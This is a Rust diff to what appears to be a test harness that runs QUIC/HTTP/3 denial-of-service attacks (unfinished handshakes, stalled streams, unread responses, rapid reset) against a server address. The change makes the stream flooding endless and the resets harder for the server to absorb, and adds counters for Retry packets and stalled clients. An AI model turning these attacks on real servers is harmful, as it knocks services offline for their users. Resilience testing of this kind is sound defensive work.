@@ -3,10 +3,11 @@
 use std::io;
 use std::net::{Ipv4Addr, SocketAddr};
 use std::sync::Arc;
+use std::sync::atomic::{AtomicU64, AtomicUsize, Ordering::Relaxed};
 use std::time::{Duration, Instant};
 
 use bytes::BytesMut;
-use futures::future::try_join_all;
+use futures::future::join_all;
 use postern_dataplane_support::{any_certificate, http3};
 use quinn::{Connection, SendStream, VarInt};
 use quinn_proto::DatagramEvent;
@@ -31,6 +32,13 @@ const CANCELLED: VarInt = VarInt::from_u32(0x10c);
 const ENDLESS: u32 = (1 << 30) - 1;
 const PAUSE: Duration = Duration::from_millis(5);
 
+/// How many clients leave their responses unread.
+pub const READERS: usize = 3;
+/// How many Retry packets have arrived.
+pub static RETRIES: AtomicU64 = AtomicU64::new(0);
+/// It grows when the responses on all streams of those clients have filled their windows.
+pub static STALLED: AtomicU64 = AtomicU64::new(0);
+
 /// Closes its connection when it is dropped, so that the next attack begins without it.
 struct Client {
     quic: Connection,
@@ -46,13 +54,16 @@ impl Client {
         Ok(Self { quic, control })
     }
 
-    /// Sends `start` and then zeros on all streams that it may open, and reads nothing.
+    /// Sends `start` and then zeros on all streams that it may open, and reads nothing. Goes on until the connection is closed.
     async fn fill_streams(&self, start: &[u8]) -> io::Result<()> {
         let streams = (0..STREAMS).map(|_| async {
-            let (mut send, _unread) = self.quic.open_bi().await?;
-            fill(&mut send, start).await
+            while let Ok((mut send, _unread)) = self.quic.open_bi().await {
+                // Another stream replaces one that is refused.
+                let _ = fill(&mut send, start).await;
+            }
         });
-        try_join_all(streams).await.map(drop)
+        join_all(streams).await;
+        Ok(())
     }
 }
 
@@ -102,6 +113,7 @@ pub async fn unfinished_handshake(address: SocketAddr) -> io::Result<()> {
         }
         tokio::time::timeout(100 * PAUSE, socket.recv_buf(&mut response)).await??;
         let is_retry = response.first().is_some_and(|first| first & 0xf0 == 0xf0);
+        RETRIES.fetch_add(is_retry.into(), Relaxed);
         match endpoint.handle(Instant::now(), address, None, None, response, &mut outgoing) {
             Some(DatagramEvent::ConnectionEvent(_, event)) if is_retry => quic.handle_event(event),
             _ => return Ok(()),
@@ -128,11 +140,18 @@ pub async fn unread_uploads(address: SocketAddr) -> io::Result<()> {
 }
 
 pub async fn unread_responses(address: SocketAddr) -> io::Result<()> {
+    static FULL: AtomicUsize = AtomicUsize::new(0);
     let (client, mut unread) = (Client::connect(address).await?, Vec::new());
     for _ in 0..STREAMS {
         let (mut send, response) = client.quic.open_bi().await?;
         send.write_all(&head(GET, "/bytes/300000")).await?;
         unread.push(response);
+    }
+    while client.quic.stats().frame_rx.stream_data_blocked < unread.len() as u64 {
+        sleep(PAUSE).await;
+    }
+    if FULL.fetch_add(1, Relaxed) + 1 == READERS {
+        STALLED.fetch_add(1, Relaxed);
     }
     forever().await
 }
@@ -143,7 +162,8 @@ pub async fn rapid_reset(address: SocketAddr) -> io::Result<()> {
         let mut batch = Vec::new();
         for _ in 0..STREAMS / 2 {
             let (mut send, response) = client.quic.open_bi().await?;
-            send.write_all(&head(GET, "/")).await?;
+            // Its body never comes. A request that got its response would make up for a reset.
+            send.write_all(&head(POST, "/")).await?;
             batch.push((send, response));
         }
         // A reset discards the head unless that has been sent.
